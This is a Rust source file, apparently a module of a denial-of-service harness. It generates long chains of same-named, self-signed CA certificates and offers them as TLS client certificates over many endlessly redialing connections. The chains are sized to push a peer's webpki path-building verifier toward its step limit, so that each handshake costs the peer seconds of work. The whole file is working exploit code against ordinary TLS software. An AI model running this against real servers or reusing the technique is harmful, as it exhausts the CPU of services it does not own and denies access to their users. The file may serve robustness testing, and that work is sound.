//! Handshakes that offer a long chain of self-made certificates.
//!
//! A few bear the same name, so each could be the issuer of any other. A verifier that looks for a
//! path to its authority tries them in every order, and at each step parses all the rest again.

use std::sync::Arc;

use anyhow::Result;
use rcgen::{
    BasicConstraints, CertificateParams, DistinguishedName, DnType, IsCa, KeyPair, PKCS_ED25519,
};
use rustls::{
    ClientConfig,
    pki_types::{CertificateDer, PrivateKeyDer},
    sign::{CertifiedKey, SingleCertAndKey},
};
use tokio::{io::AsyncReadExt, time::sleep};
use tokio_rustls::TlsConnector;

use super::{Attacker, REDIAL_PAUSE};

/// The longest message that a handshake may hold, less a little for framing.
const LONGEST_CHAIN_BYTES: usize = 63_000;
/// Passes a limit on a handshake's bytes, and still takes a verifier seconds.
const SHORT_CHAIN_BYTES: usize = 8_000;
/// As many as keep the search just within the 200,000 steps at which webpki gives up.
const NAMESAKES: usize = 9;
const CONNECTIONS: usize = 8;

pub(super) fn launch(attacker: &Arc<Attacker>) -> Result<()> {
    for bytes in [LONGEST_CHAIN_BYTES, SHORT_CHAIN_BYTES] {
        let mut config = ClientConfig::clone(&*attacker.tls("h2")?);
        let (chain, key) = self_made_chain(bytes)?;
        let key = config.crypto_provider().key_provider.load_private_key(key)?;
        config.client_auth_cert_resolver =
            Arc::new(SingleCertAndKey::from(CertifiedKey::new(chain, key)));
        let connector = TlsConnector::from(Arc::new(config));
        for _ in 0..CONNECTIONS {
            let (attacker, connector) = (attacker.clone(), connector.clone());
            tokio::spawn(async move {
                let offer = async || {
                    let stream = attacker.connect(attacker.order.peer_port).await?;
                    let mut stream = connector.connect(attacker.server_name(), stream).await?;
                    attacker.effort.lock().bytes_sent += bytes as u64;
                    stream.read_u8().await
                };
                loop {
                    _ = offer().await;
                    sleep(REDIAL_PAUSE).await;
                }
            });
        }
    }
    Ok(())
}

/// A chain of about this many bytes, and the key of its first certificate.
fn self_made_chain(bytes: usize) -> Result<(Vec<CertificateDer<'static>>, PrivateKeyDer<'static>)> {
    const FRAMING_BYTES: usize = 5;
    let certify = |key: &KeyPair, name, is_ca| {
        let mut params = CertificateParams::default();
        (params.distinguished_name, params.is_ca) = (DistinguishedName::new(), is_ca);
        params.distinguished_name.push(DnType::CommonName, name);
        params.serial_number = Some(1.into());
        anyhow::Ok(params.self_signed(key)?.der().clone())
    };
    let own = KeyPair::generate_for(&PKCS_ED25519)?;
    let mut chain = vec![certify(&own, "a", IsCa::NoCa)?];
    while chain.iter().map(|one| one.len() + FRAMING_BYTES).sum::<usize>() < bytes {
        let key = KeyPair::generate_for(&PKCS_ED25519)?;
        let name = if chain.len() <= NAMESAKES { "a" } else { "b" };
        chain.push(certify(&key, name, IsCa::Ca(BasicConstraints::Unconstrained))?);
    }
    Ok((chain, PrivateKeyDer::Pkcs8(own.serialize_der().into())))
}
